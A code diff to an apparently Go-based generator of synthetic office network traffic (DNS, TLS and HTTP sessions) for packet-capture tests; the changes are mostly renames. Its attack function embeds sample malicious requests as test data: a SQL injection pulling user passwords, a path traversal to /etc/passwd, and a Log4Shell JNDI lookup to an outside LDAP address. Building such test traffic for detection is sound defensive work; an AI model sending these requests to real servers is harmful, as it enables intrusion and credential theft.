@@ -16,11 +16,11 @@ import (
 )
 
 const (
-	clients     = 1000
-	sites       = 5000
-	attackEvery = 500
-	recordBytes = 16 << 10
-	browser     = "Mozilla/5.0 (Windows NT 10.0; Win64; x64) AppleWebKit/537.36 (KHTML, like Gecko) Chrome/126.0.0.0 Safari/537.36"
+	clients           = 1000
+	websites          = 5000
+	attackEvery       = 500
+	tlsRecordBytesMax = 16 << 10
+	browserUserAgent  = "Mozilla/5.0 (Windows NT 10.0; Win64; x64) AppleWebKit/537.36 (KHTML, like Gecko) Chrome/126.0.0.0 Safari/537.36"
 )
 
 // generator generates the sessions of a simulated office network.
@@ -35,7 +35,7 @@ func newGenerator(seed uint64) *generator {
 	var key [32]byte
 	binary.LittleEndian.PutUint64(key[:], seed)
 	r := rand.New(rand.NewPCG(seed, 0))
-	return &generator{random: r, noise: rand.NewChaCha8(key), sitePopularity: rand.NewZipf(r, 1.1, 5, sites-1)}
+	return &generator{random: r, noise: rand.NewChaCha8(key), sitePopularity: rand.NewZipf(r, 1.1, 5, websites-1)}
 }
 
 // session returns the frames of the next session, in order.
@@ -54,7 +54,7 @@ func (g *generator) session(at time.Time) []source.Frame {
 	g.resolve(c, client, name, server)
 	if g.random.IntN(10) == 0 { // one session in ten is plain HTTP
 		g.httpSession(c.TCP(g.ephemeralPort(client), netip.AddrPortFrom(server, 80)), name,
-			fmt.Sprintf("/news/%d.html", g.random.IntN(10_000)), browser)
+			fmt.Sprintf("/news/%d.html", g.random.IntN(10_000)), browserUserAgent)
 	} else {
 		g.tlsSession(c, c.TCP(g.ephemeralPort(client), netip.AddrPortFrom(server, 443)), name)
 	}
@@ -88,8 +88,8 @@ func (g *generator) resolve(c *packettest.Capture, client netip.Addr, name strin
 			[]byte{0xc0, 12, 0, 1, 0, 1, 0, 0, 1, 44, 0, 4}, address.AsSlice()))
 }
 
-// send sends data with an acknowledgement after every second segment.
-func send(conn *packettest.Conversation, dir packet.Direction, data []byte) {
+// sendAcked sends data with an acknowledgement after every second segment.
+func sendAcked(conn *packettest.Conversation, dir packet.Direction, data []byte) {
 	for part := range slices.Chunk(data, 2*conn.MSS) {
 		conn.Send(dir, part)
 	}
@@ -114,8 +114,8 @@ func (g *generator) hello(kind byte, suites []byte, extensions ...[]byte) []byte
 
 // appDataRecords returns TLS application data records with n bytes of payload in total.
 func (g *generator) appDataRecords(n int) (records []byte) {
-	for ; n > 0; n -= recordBytes {
-		size := min(n, recordBytes)
+	for ; n > 0; n -= tlsRecordBytesMax {
+		size := min(n, tlsRecordBytesMax)
 		records = append(records, 23, 3, 3) // application data, version 3.3
 		records = binary.BigEndian.AppendUint16(records, uint16(size))
 		records = append(records, g.randomBytes(size)...)
@@ -132,22 +132,22 @@ func (g *generator) tlsSession(c *packettest.Capture, conn *packettest.Conversat
 	x25519 := []byte{0, 29}
 	changeCipher := []byte{20, 3, 3, 0, 1, 1}
 	conn.Handshake()
-	send(conn, packet.ToServer,
+	sendAcked(conn, packet.ToServer,
 		g.hello(1, append(lengthPrefixed([]byte{0x13, 1, 0x13, 2, 0x13, 3, 0xc0, 0x2b, 0xc0, 0x2f}), 1, 0),
 			extension(0, lengthPrefixed([]byte{0}, lengthPrefixed([]byte(name)))),
 			extension(10, lengthPrefixed(x25519, []byte{0, 23})),
 			extension(13, lengthPrefixed([]byte{4, 3, 8, 4, 4, 1})),
 			extension(16, lengthPrefixed([]byte("\x02h2\x08http/1.1"))), extension(43, []byte{4, 3, 4, 3, 3}),
 			extension(51, lengthPrefixed(x25519, lengthPrefixed(g.randomBytes(32))))))
-	send(conn, packet.ToClient, slices.Concat(
+	sendAcked(conn, packet.ToClient, slices.Concat(
 		g.hello(2, []byte{0x13, 1, 0}, extension(43, []byte{3, 4}),
 			extension(51, x25519, lengthPrefixed(g.randomBytes(32)))),
 		changeCipher, g.appDataRecords(4000)))
-	send(conn, packet.ToServer, append(changeCipher, g.appDataRecords(53)...))
+	sendAcked(conn, packet.ToServer, append(changeCipher, g.appDataRecords(53)...))
 	// The handshake is complete. Send one to six requests with their responses.
 	for range 1 + g.random.IntN(6) {
-		send(conn, packet.ToServer, g.appDataRecords(200+g.random.IntN(800)))
-		send(conn, packet.ToClient, g.appDataRecords(100+int(min(6000*math.Exp(2*g.random.NormFloat64()), 20e6))))
+		sendAcked(conn, packet.ToServer, g.appDataRecords(200+g.random.IntN(800)))
+		sendAcked(conn, packet.ToClient, g.appDataRecords(100+int(min(6000*math.Exp(2*g.random.NormFloat64()), 20e6))))
 		c.Now = c.Now.Add(time.Duration(g.random.Int64N(int64(10 * time.Second))))
 	}
 	conn.Close()
@@ -161,11 +161,11 @@ func (g *generator) httpSession(conn *packettest.Conversation, host, target, age
 	}
 	body.WriteString("</ul></body></html>\n")
 	conn.Handshake()
-	send(conn, packet.ToServer,
+	sendAcked(conn, packet.ToServer,
 		fmt.Appendf(nil,
 			"GET %s HTTP/1.1\r\nHost: %s\r\nUser-Agent: %s\r\nAccept: text/html\r\nAccept-Language: zh-CN\r\n\r\n",
 			target, host, agent))
-	send(conn, packet.ToClient,
+	sendAcked(conn, packet.ToClient,
 		fmt.Appendf(nil, "HTTP/1.1 200 OK\r\nServer: nginx\r\nContent-Type: text/html\r\nContent-Length: %d\r\n\r\n%s",
 			body.Len(), body.String()))
 	conn.Close()
@@ -175,7 +175,7 @@ func (g *generator) httpSession(conn *packettest.Conversation, host, target, age
 func (g *generator) attack(c *packettest.Capture) {
 	attacks := []struct{ target, agent string }{
 		{"/item.php?id=1%20UNION%20SELECT%20name,password%20FROM%20users", "sqlmap/1.8"},
-		{"/download?file=../../../../etc/passwd", browser},
+		{"/download?file=../../../../etc/passwd", browserUserAgent},
 		{"/", "${jndi:ldap://203.0.113.9/a}"},
 	}
 	a := attacks[g.sessions/attackEvery%len(attacks)]
